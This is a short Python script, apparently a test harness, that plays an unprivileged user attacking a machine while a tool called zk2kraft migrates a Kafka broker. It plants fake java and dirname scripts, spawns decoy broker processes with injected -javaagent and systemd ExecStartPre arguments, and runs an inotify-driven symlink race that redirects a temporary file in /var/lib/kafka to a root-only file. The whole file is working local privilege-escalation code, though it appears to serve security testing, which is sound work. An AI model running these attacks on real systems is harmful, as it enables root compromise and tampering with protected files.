"""What a user without rights tries on a machine while zk2kraft works there. The argument names the attack."""

import ctypes
import os
import struct
import subprocess
import sys
import time

IN_CREATE = 0x100
BROKER = ["kafka.Kafka", "/etc/kafka/server.properties"]


def plant(path, text):
    os.makedirs(os.path.dirname(path), exist_ok=True)
    with open(path, "w") as file:
        file.write(text)
    os.chmod(path, 0o755)


def imitate_broker():
    """Shows two processes like a broker, of which one seems to be root's, and offers a Java and an address for JMX."""
    for program in ["/opt/app-17/bin/java", os.path.expanduser("~/bin/dirname")]:
        plant(program, '#!/bin/sh\necho "$0 ran as $(id -un)" >>/run/lock/planted-code\necho version \\"17\n')
    plant("/tmp/hsperfdata_mallory/1", "service:jmx:rmi://127.0.0.1/stub/planted")
    environment = {"PATH": os.path.expanduser("~/bin:/usr/bin:/bin")}
    agent = "-javaagent:/opt/app-17/bin/java=127.0.0.1\nExecStartPre=+/opt/app-17/bin/java #:7071:/etc/hostname"
    others = [("/usr/bin/sh", ["-c", "read line", agent]), ("/usr/bin/su", ["root"])]
    processes = [None] * len(others)
    while True:
        for number, (program, arguments) in enumerate(others):
            if processes[number] is None or processes[number].poll() is not None:
                words = ["java", *arguments, *BROKER]
                processes[number] = subprocess.Popen(words, executable=program, stdin=subprocess.PIPE, env=environment)
        time.sleep(0.5)


def swap_files():
    """Puts a link to a file of root in the place of the first temporary file that someone else makes in the log directory."""
    os.chdir("/var/lib/kafka")
    libc = ctypes.CDLL(None)
    events = libc.inotify_init()
    libc.inotify_add_watch(events, b".", IN_CREATE)
    os.symlink("/etc/only-for-root", "link")
    while True:
        data = os.read(events, 4096)
        while data:
            (length,) = struct.unpack_from("I", data, 12)
            name, data = data[16 : 16 + length].rstrip(b"\0"), data[16 + length :]
            if name.startswith(b"meta.properties.") and not name.endswith(b".tmp"):
                os.rename("link", name)
                return


{"imitate-broker": imitate_broker, "swap-files": swap_files}[sys.argv[1]]()
